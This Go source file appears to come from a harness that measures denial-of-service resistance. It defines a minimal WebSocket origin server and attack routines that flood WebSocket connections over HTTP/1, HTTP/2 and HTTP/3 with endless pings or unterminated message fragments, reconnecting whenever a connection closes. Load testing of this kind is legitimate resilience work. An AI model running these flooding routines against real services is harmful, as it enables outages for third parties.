package main

import (
	"bufio"
	"context"
	"crypto/sha1"
	"crypto/tls"
	"encoding/base64"
	"fmt"
	"io"
	"net"
	"net/http"
	"strings"
	"time"

	"github.com/quic-go/quic-go"
	"github.com/quic-go/quic-go/http3"
	"golang.org/x/net/http2"
)

// websocketPath is the route of the function that proxies WebSockets, and websocketAPIKey is the key that it requires.
const (
	websocketPath   = "/socket"
	websocketAPIKey = "secret"
)

// runOrigin runs a WebSocket server that replies to pings and discards all other frames.
func runOrigin(addr string) error {
	return http.ListenAndServe(addr, http.HandlerFunc(func(w http.ResponseWriter, r *http.Request) {
		sum := sha1.Sum([]byte(r.Header.Get("Sec-WebSocket-Key") + "258EAFA5-E914-47DA-95CA-C5AB0DC85B11")) // RFC 6455, section 1.3
		conn, rw, err := http.NewResponseController(w).Hijack()
		if err != nil {
			return
		}
		defer conn.Close()
		_, err = fmt.Fprintf(conn, "HTTP/1.1 101 Switching Protocols\r\nConnection: Upgrade\r\nUpgrade: websocket\r\nSec-WebSocket-Accept: %s\r\n\r\n", base64.StdEncoding.EncodeToString(sum[:]))
		for err == nil {
			err = replyToPing(conn, rw.Reader)
		}
	}))
}

// replyToPing reads a WebSocket frame of at most 125 bytes and sends a pong if it is a ping.
func replyToPing(conn net.Conn, in *bufio.Reader) error {
	var head [6]byte // frame header and masking key
	if _, err := io.ReadFull(in, head[:]); err != nil {
		return err
	}
	if _, err := in.Discard(int(head[1] & 0x7f)); err != nil {
		return err
	}
	if head[0]&0xf != 9 {
		return nil
	}
	_, err := conn.Write([]byte{0x8a, 0})
	return err
}

var (
	wsPings         = strings.Repeat("\x89\x80\x00\x00\x00\x00", writeBatchBytes/6)
	wsFragments     = strings.Repeat("\x00\x80\x00\x00\x00\x00", writeBatchBytes/6) // fragments of a message that does not end
	wsFirstFragment = "\x01\x80\x00\x00\x00\x00"                                    // the first fragment of that message
)

// websocketAttack sends a prefix and then repeated data on a WebSocket, and reconnects when it closes.
func websocketAttack(open func(context.Context, *attacker) (io.WriteCloser, error), begin, text string) func(*attacker) (func(context.Context), error) {
	return func(a *attacker) (func(context.Context), error) {
		c, err := open(context.Background(), a)
		if err != nil {
			return nil, err // without a WebSocket, the measurement would be meaningless
		}
		c.Close()
		return func(ctx context.Context) {
			for ctx.Err() == nil {
				c, err := open(ctx, a)
				if err != nil {
					continue
				}
				stop := context.AfterFunc(ctx, func() { c.Close() })
				for _, err = io.WriteString(c, begin); err == nil; {
					_, err = io.WriteString(c, text)
				}
				stop()
				c.Close()
			}
		}, nil
	}
}

// websocketH1 opens a WebSocket over HTTP/1 and discards incoming data without decrypting it.
func websocketH1(ctx context.Context, a *attacker) (io.WriteCloser, error) {
	c, err := a.dialTLS(ctx, "http/1.1", false)
	if err != nil {
		return nil, err
	}
	_, err = fmt.Fprintf(c, "GET %s HTTP/1.1\r\nHost: %s\r\nX-Api-Key: %s\r\nConnection: Upgrade\r\nUpgrade: websocket\r\nSec-WebSocket-Version: 13\r\nSec-WebSocket-Key: dGhlIHNhbXBsZSBub25jZQ==\r\n\r\n", websocketPath, host, websocketAPIKey)
	head := make([]byte, 4<<10)
	if err == nil {
		_, err = c.Read(head)
	}
	if err == nil && !strings.HasPrefix(string(head), "HTTP/1.1 101 ") {
		err = fmt.Errorf("WebSocket handshake failed: unexpected response %.40q", head)
	}
	if err != nil {
		c.NetConn().Close()
		return nil, err
	}
	go func() { _, _ = io.Copy(io.Discard, c.NetConn()) }() // runs until the connection is closed
	return abruptCloseConn{c}, nil
}

// abruptCloseConn closes a TLS connection without sending close_notify.
type abruptCloseConn struct{ *tls.Conn }

func (c abruptCloseConn) Close() error { return c.NetConn().Close() }

// websocketH2 opens a WebSocket over HTTP/2 (RFC 8441).
func websocketH2(ctx context.Context, a *attacker) (io.WriteCloser, error) {
	c, err := a.dialTLS(ctx, "h2", false)
	if err != nil {
		return nil, err
	}
	//lint:ignore SA1019 net/http's client rejects the :protocol pseudo-header
	cc, err := new(http2.Transport).NewClientConn(c)
	if err != nil {
		c.NetConn().Close()
		return nil, err
	}
	return extendedConnect(ctx, cc, func(r *http.Request) { r.Header[":protocol"] = []string{"websocket"} }, func() { c.NetConn().Close() })
}

// websocketH3 opens a WebSocket over HTTP/3 (RFC 9220).
func websocketH3(ctx context.Context, a *attacker) (io.WriteCloser, error) {
	a.connsOrPackets.Add(1)
	socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sourceIP(a.connsOrPackets.Load())})
	if err != nil {
		return nil, err
	}
	to, err := net.ResolveUDPAddr("udp", a.addr)
	if err != nil {
		return nil, err
	}
	c, err := quic.Dial(ctx, countingPacketConn{socket, a}, to, lowCostTLSConfig(http3.NextProtoH3), nil)
	if err != nil {
		socket.Close()
		return nil, err
	}
	end := func() {
		_ = c.CloseWithError(0, "")
		socket.Close()
	}
	return extendedConnect(ctx, (&http3.Transport{}).NewClientConn(c), func(r *http.Request) { r.Proto = "websocket" }, end)
}

// extendedConnect opens a WebSocket with an extended CONNECT request.
func extendedConnect(ctx context.Context, transport http.RoundTripper, prepareRequest func(*http.Request), closeConn func()) (io.WriteCloser, error) {
	body, w := io.Pipe()
	r, err := http.NewRequestWithContext(ctx, http.MethodConnect, "https://"+host+websocketPath, body)
	if err != nil {
		return nil, err
	}
	r.Header.Set("Sec-WebSocket-Version", "13")
	r.Header.Set("X-Api-Key", websocketAPIKey)
	prepareRequest(r)
	limit := time.AfterFunc(attackDuration, closeConn)
	resp, err := transport.RoundTrip(r)
	limit.Stop()
	if err == nil && resp.StatusCode != http.StatusOK {
		err = fmt.Errorf("WebSocket handshake failed: %s", resp.Status)
	}
	if err != nil {
		closeConn()
		return nil, err
	}
	go func() {
		_, err := io.Copy(io.Discard, resp.Body)
		_ = body.CloseWithError(fmt.Errorf("the server closed the WebSocket: %w", err))
	}()
	return &extendedConnectStream{w, closeConn}, nil
}

type extendedConnectStream struct {
	*io.PipeWriter
	closeConn func()
}

func (s *extendedConnectStream) Close() error {
	s.closeConn()
	return s.PipeWriter.Close()
}
